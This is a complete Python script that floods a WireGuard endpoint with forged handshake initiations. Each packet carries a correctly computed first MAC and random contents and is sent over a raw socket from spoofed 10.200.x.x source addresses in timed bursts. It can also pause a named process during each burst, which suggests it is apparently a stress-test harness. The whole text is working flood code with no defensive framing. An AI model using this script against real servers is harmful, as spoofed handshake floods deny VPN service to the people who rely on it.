"""Sends WireGuard initiations with a right first MAC and nothing right behind it, from many addresses.

Arguments: public key and IPv4 address of the target, its port, seconds, messages in one burst, seconds between bursts,
and optionally a process that is stopped during each burst.
"""
import base64
import hashlib
import itertools
import os
import signal
import socket
import struct
import sys
import time

key, address, port, seconds, burst, pause, *held = sys.argv[1:]
mac_key = hashlib.blake2s(b"mac1----" + base64.b64decode(key)).digest()
target = socket.inet_aton(address)


def initiation(number: int) -> bytes:
    """A whole IPv4 packet."""
    body = struct.pack("<I", 1) + os.urandom(112)
    body += hashlib.blake2s(body, key=mac_key, digest_size=16).digest() + bytes(16)
    source = bytes([10, 200, number >> 8 & 255, number & 255])
    udp = struct.pack(">HHHH", 1000, int(port), 8 + len(body), 0)
    length = 20 + len(udp) + len(body)
    header = struct.pack(">BBHHHBBH4s4s", 0x45, 0, length, number & 65535, 0, 64, 17, 0, source, target)
    return header + udp + body


def tell_held(what: signal.Signals) -> None:
    """Sends a signal to the process that is stopped during bursts."""
    for process in held:
        os.kill(int(process), what)


packets = itertools.cycle([initiation(number) for number in range(4096)])
raw = socket.socket(socket.AF_INET, socket.SOCK_RAW, socket.IPPROTO_RAW)
end = time.monotonic() + float(seconds)
while time.monotonic() < end:
    tell_held(signal.SIGSTOP)
    for packet in itertools.islice(packets, int(burst)):
        raw.sendto(packet, (address, 0))
    tell_held(signal.SIGCONT)
    time.sleep(float(pause))
